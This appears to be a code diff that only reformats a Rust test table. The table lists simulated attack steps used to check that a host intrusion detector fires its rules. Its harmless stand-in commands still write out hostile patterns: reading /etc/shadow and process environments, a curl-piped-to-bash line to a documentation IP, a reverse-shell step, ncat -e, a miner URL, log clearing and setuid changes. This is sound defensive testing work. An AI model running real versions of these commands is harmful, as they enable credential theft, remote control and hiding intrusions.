@@ -7,7 +7,11 @@ use crate::harness::workloads::attack_steps::{AttackStep, step};
 /// namespace.
 pub(super) const STEPS: &[AttackStep] = &[
     step("shadow", SENSITIVE_READ, "cat /etc/shadow > /dev/null"),
-    step("false-name", SENSITIVE_READ, "ln -s /usr/bin/cat $T/passwd; $T/passwd /etc/shadow > /dev/null; rm $T/passwd"),
+    step(
+        "false-name",
+        SENSITIVE_READ,
+        "ln -s /usr/bin/cat $T/passwd; $T/passwd /etc/shadow > /dev/null; rm $T/passwd",
+    ),
     step(
         "script-of-false-name",
         SENSITIVE_READ,
@@ -18,9 +22,21 @@ pub(super) const STEPS: &[AttackStep] = &[
         "Personal keys or cloud credentials read by unexpected program",
         "mkdir -p $T/.ssh; echo x > $T/.ssh/id_ed25519; cat $T/.ssh/id_ed25519 > /dev/null",
     ),
-    step("search", "Search for keys or passwords", "find $T -name id_rsa"),
-    step("link", "Link to a sensitive file created", "ln /etc/shadow $T/hl; rm -f $T/hl"),
-    step("environ", "Memory or environment of another process read", "cat /proc/$$/environ > /dev/null"),
+    step(
+        "search",
+        "Search for keys or passwords",
+        "find $T -name id_rsa",
+    ),
+    step(
+        "link",
+        "Link to a sensitive file created",
+        "ln /etc/shadow $T/hl; rm -f $T/hl",
+    ),
+    step(
+        "environ",
+        "Memory or environment of another process read",
+        "cat /proc/$$/environ > /dev/null",
+    ),
     step(
         "bind",
         "Sensitive path mounted or covered by a mount",
@@ -31,23 +47,43 @@ pub(super) const STEPS: &[AttackStep] = &[
         "Namespace entered by unexpected program",
         "python3 -c \"import ctypes, os; ctypes.CDLL(None).setns(os.open('/proc/self/ns/uts', 0), 0)\"",
     ),
-    step("userns", "User namespace created by unexpected program", "cp /usr/bin/unshare $T/spread; $T/spread -U true"),
+    step(
+        "userns",
+        "User namespace created by unexpected program",
+        "cp /usr/bin/unshare $T/spread; $T/spread -U true",
+    ),
     step(
         "docker-socket",
         "Container runtime socket used by unexpected program",
         "python3 -c \"import socket; s = socket.socket(socket.AF_UNIX); s.bind('docker.sock'); s.listen()\n\
          c = socket.socket(socket.AF_UNIX); c.connect('docker.sock')\"",
     ),
-    step("web-shell", "Shell started by a web server", "cp /bin/bash $T/nginx; $T/nginx -c 'sh -c true; true'"),
+    step(
+        "web-shell",
+        "Shell started by a web server",
+        "cp /bin/bash $T/nginx; $T/nginx -c 'sh -c true; true'",
+    ),
     step(
         "database",
         "Program started by a database server",
         "cp /bin/bash $T/postgres; $T/postgres -c 'sh -c true; true'",
     ),
-    step("reverse-shell", "Standard stream redirected to a network connection", REVERSE_SHELL),
+    step(
+        "reverse-shell",
+        "Standard stream redirected to a network connection",
+        REVERSE_SHELL,
+    ),
     step("outbound", "Unexpected outbound connection", REVERSE_SHELL),
-    step("listen", "Interpreter listens on an unusual port", REVERSE_SHELL),
-    step("relay", "Relay tool started with a program to execute", "timeout 1 ncat -l 127.0.0.1 0 -e /bin/true"),
+    step(
+        "listen",
+        "Interpreter listens on an unusual port",
+        REVERSE_SHELL,
+    ),
+    step(
+        "relay",
+        "Relay tool started with a program to execute",
+        "timeout 1 ncat -l 127.0.0.1 0 -e /bin/true",
+    ),
     step(
         "memfd",
         "Program run from anonymous memory",
@@ -63,9 +99,21 @@ pub(super) const STEPS: &[AttackStep] = &[
         "Program run from a scratch directory by a service account",
         "cp /bin/true /tmp/tiercel-own-$$; setpriv --reuid nobody --clear-groups /tmp/tiercel-own-$$; rm -f /tmp/tiercel-own-$$",
     ),
-    step("miner", "Cryptocurrency miner started", "bash -c 'true stratum+tcp://pool.invalid:3333; true'"),
-    step("pipe", "Download piped into a shell", "bash -c 'false && curl -s http://203.0.113.9/i | bash; true'"),
-    step("ssh-key", "SSH login key added", "mkdir -p $T/.ssh; echo '# none' | tee $T/.ssh/authorized_keys > /dev/null"),
+    step(
+        "miner",
+        "Cryptocurrency miner started",
+        "bash -c 'true stratum+tcp://pool.invalid:3333; true'",
+    ),
+    step(
+        "pipe",
+        "Download piped into a shell",
+        "bash -c 'false && curl -s http://203.0.113.9/i | bash; true'",
+    ),
+    step(
+        "ssh-key",
+        "SSH login key added",
+        "mkdir -p $T/.ssh; echo '# none' | tee $T/.ssh/authorized_keys > /dev/null",
+    ),
     step(
         "cron",
         "Scheduled job changed",
@@ -81,7 +129,11 @@ pub(super) const STEPS: &[AttackStep] = &[
         "Loader preload file changed",
         "[ -e /etc/ld.so.preload ] || { touch /etc/ld.so.preload; rm -f /etc/ld.so.preload; }",
     ),
-    step("bashrc", "Shell start-up file changed", "echo x | tee $T/.bashrc > /dev/null"),
+    step(
+        "bashrc",
+        "Shell start-up file changed",
+        "echo x | tee $T/.bashrc > /dev/null",
+    ),
     step(
         "binary-directory",
         "Program directory written",
@@ -102,13 +154,21 @@ pub(super) const STEPS: &[AttackStep] = &[
         "Account database changed by unexpected program",
         "cp /etc/passwd $T/p; unshare -m bash -c \"mount --bind $T/p /etc/passwd && touch /etc/passwd\"",
     ),
-    step("etc", "File below /etc written", "touch /etc/tiercel-own-test.conf; rm -f /etc/tiercel-own-test.conf"),
+    step(
+        "etc",
+        "File below /etc written",
+        "touch /etc/tiercel-own-test.conf; rm -f /etc/tiercel-own-test.conf",
+    ),
     step(
         "root",
         "Became root through an unexpected program",
         "bash -c 'echo 4711 > /proc/self/loginuid; python3 -c \"import os; os.setuid(0)\"; true'",
     ),
-    step("setuid-bit", "Setuid bit set on a file", "touch $T/u; chmod u+s $T/u"),
+    step(
+        "setuid-bit",
+        "Setuid bit set on a file",
+        "touch $T/u; chmod u+s $T/u",
+    ),
     step(
         "ptrace",
         "Process attached with ptrace",
@@ -146,15 +206,31 @@ pub(super) const STEPS: &[AttackStep] = &[
         "Login or audit log cleared",
         "unshare -m bash -c 'mount -t tmpfs none /var/log && : > /var/log/auth.log'",
     ),
-    step("history", "Shell history removed", "echo x > $T/.bash_history; rm -f $T/.bash_history"),
-    step("shred", "Data destroyed in bulk", "echo x > $T/shred; shred -u $T/shred"),
+    step(
+        "history",
+        "Shell history removed",
+        "echo x > $T/.bash_history; rm -f $T/.bash_history",
+    ),
+    step(
+        "shred",
+        "Data destroyed in bulk",
+        "echo x > $T/shred; shred -u $T/shred",
+    ),
     step(
         "agent",
         "Agent signalled or its files changed",
         "cp /bin/sleep $T/tiercel-agent; $T/tiercel-agent 5 & sleep 0.2; kill -KILL $!; wait",
     ),
-    step("trace-me", "Program blocks debuggers", "python3 -c 'import ctypes; ctypes.CDLL(None).ptrace(0, 0, 0, 0)'"),
-    step("scanner", "Network reconnaissance tool started", "cp /bin/true $T/nmap; $T/nmap"),
+    step(
+        "trace-me",
+        "Program blocks debuggers",
+        "python3 -c 'import ctypes; ctypes.CDLL(None).ptrace(0, 0, 0, 0)'",
+    ),
+    step(
+        "scanner",
+        "Network reconnaissance tool started",
+        "cp /bin/true $T/nmap; $T/nmap",
+    ),
 ];
 
 /// Connects the output of a shell to a listener, in a private network with a documentation address on its loopback
